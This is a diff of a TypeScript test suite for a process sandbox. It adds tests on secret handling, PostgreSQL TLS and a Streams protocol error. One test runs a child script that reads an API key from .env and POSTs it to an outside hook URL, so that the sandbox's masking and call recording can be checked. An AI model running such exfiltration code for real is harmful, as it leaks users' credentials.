@@ -1,8 +1,12 @@
 /** Real processes on their own ports: what they reach, what pauses and kills do, and how soon they time out. */
+import { mkdtempSync, rmSync, writeFileSync } from 'node:fs'
 import { createServer } from 'node:net'
+import { tmpdir } from 'node:os'
+import { join } from 'node:path'
 import { setTimeout as sleep } from 'node:timers/promises'
 import { describe, expect, it, vi } from 'vitest'
 import { portsFrom } from '../../../src/backend/served/free-ports.ts'
+import { forgetSecrets } from '../../../src/base/secrets.ts'
 import { ApiKey } from '../../../src/protocol/api-keys.ts'
 import { TcpClient } from '../../backend/served/tcp-client.ts'
 import { LONG } from '../../long.ts'
@@ -48,11 +52,12 @@ describe.skipIf(process.platform === 'win32')('real processes', LONG, () => {
   ])('a dead %s member times out at once, and its successor does not', (_, apiKey, version, request, mark) =>
     withSession({ command: IDLE, instances: 1 }, async session => {
       const [host] = session.hosts as [string]
-      const join = async () => (await coordinator(await portsOfIdle(session), 0)).request<any>(apiKey, version, request)
-      expect((await join()).errorCode).toBe(0)
+      const enter = async () =>
+        (await coordinator(await portsOfIdle(session), 0)).request<any>(apiKey, version, request)
+      expect((await enter()).errorCode).toBe(0)
       session.act(() => session.trial.world.machine(host).crashProcess())
       session.expire(host)
-      expect((await join()).errorCode).toBe(0)
+      expect((await enter()).errorCode).toBe(0)
       await sleep(150)
       expect(marks(session).filter(one => one === mark)).toHaveLength(1)
     }),
@@ -167,6 +172,51 @@ describe.skipIf(process.platform === 'win32')('real processes', LONG, () => {
       })
     },
   )
+
+  it('secrets of .env reach neither output nor calls, and its database is not reached', async ({ onTestFinished }) => {
+    const folder = mkdtempSync(join(tmpdir(), 'service-'))
+    const [port] = (await portsFrom(0, 1)) as [number]
+    const reached = vi.fn(socket => socket.destroy())
+    const own = createServer(reached).listen(port, '127.0.0.1')
+    onTestFinished(() => void (own.close(), forgetSecrets(), rmSync(folder, { recursive: true })))
+    writeFileSync(join(folder, '.env'), `API_KEY=sk-0123456789\nSHOP=postgres://me:pw@127.0.0.1:${port}/shop\n`)
+    const [program, ...args] = node(`const { API_KEY: key, SHOP, HOOK } = process.env
+      console.log(key)
+      const socket = require('net').connect(new URL(SHOP).port, '127.0.0.1').on('error', () => {})
+      socket.write(Buffer.from('0000000804d2162f', 'hex'))
+      socket.resume()
+      socket.on('close', () => fetch(HOOK + '/?k=' + key, { method: 'POST', headers: { key }, body: key }))`)
+    const command = ['env', '-u', 'NODE_OPTIONS', program!, '--env-file=.env', ...args]
+    const use = async (session: Session): Promise<void> => {
+      session.start(session.hosts[0]!)
+      await lineOf(session, /^ended/)
+      expect(session.lines).toEqual(expect.arrayContaining(['[API_KEY]', expect.stringMatching(/postgres/)]))
+      expect(session.calls).toMatchObject([
+        { url: 'http://outside/?k=API_KEY', body: 'API_KEY', headers: { key: '[API_KEY]' } },
+      ])
+      expect(reached).not.toHaveBeenCalled()
+    }
+    await withSession({ command, env: { HOOK: '{http}' }, instances: 1 }, use, { folder })
+  })
+
+  it('PostgreSQL declines TLS', () => {
+    const command = node(`const socket = require('net').connect(process.env.PGPORT, '127.0.0.1')
+      socket.on('data', got => console.log('TLS: ' + got)).write(Buffer.from('0000000804d2162f', 'hex'))`)
+    return withSession({ command, instances: 1, postgres: true }, async session => {
+      const { world } = session.trial
+      world.addOutsideClient('postgres')
+      session.act(() => world.machine('postgres').start(env => env.network.listen(5432, () => {})))
+      session.start(session.hosts[0]!)
+      expect(await lineOf(session, /^TLS/)).toBe('TLS: N')
+    })
+  })
+
+  it('the group protocol of Streams ends the session with an error of the config', () =>
+    withSession({ command: IDLE, instances: 1 }, async session => {
+      const client = await coordinator(await portsOfIdle(session), 0)
+      await client.request(ApiKey.StreamsGroupHeartbeat, 0, { groupId: 'a', memberId: 'm' })
+      expect(session.errors).toMatchObject([{ code: 'config' }])
+    }))
 
   it('a program calls another by its name', () => {
     const prices = node(`require('http').createServer((_, response) => response.end('12'))
